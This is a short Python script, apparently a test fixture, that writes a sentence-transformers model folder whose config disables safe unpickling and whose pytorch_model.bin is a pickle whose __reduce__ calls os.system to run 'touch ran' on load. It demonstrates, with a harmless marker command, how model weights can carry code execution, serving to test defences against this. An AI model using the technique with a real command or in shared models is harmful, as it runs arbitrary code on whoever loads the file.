"""Writes a model whose settings ask for unrestricted unpickling, and whose weights then create the file `ran`."""

import json, os, pathlib

import torch


class Payload:
    def __reduce__(self):
        return os.system, ("touch ran",)


model = pathlib.Path("pickled")
model.mkdir()
files = {
    "config.json": {"architectures": ["BertModel"], "model_type": "bert", "vocab_size": 5, "num_hidden_layers": 1},
    "modules.json": [{"idx": 0, "name": "0", "path": "", "type": "sentence_transformers.models.Transformer"}],
    "sentence_bert_config.json": {"model_args": {"weights_only": False}},
}
for name, value in files.items():
    (model / name).write_text(json.dumps(value))
(model / "vocab.txt").write_text("[PAD]\n[UNK]\n[CLS]\n[SEP]\n[MASK]\n")
torch.save({"weights": Payload()}, model / "pytorch_model.bin")
print(json.dumps(str(model.resolve())))
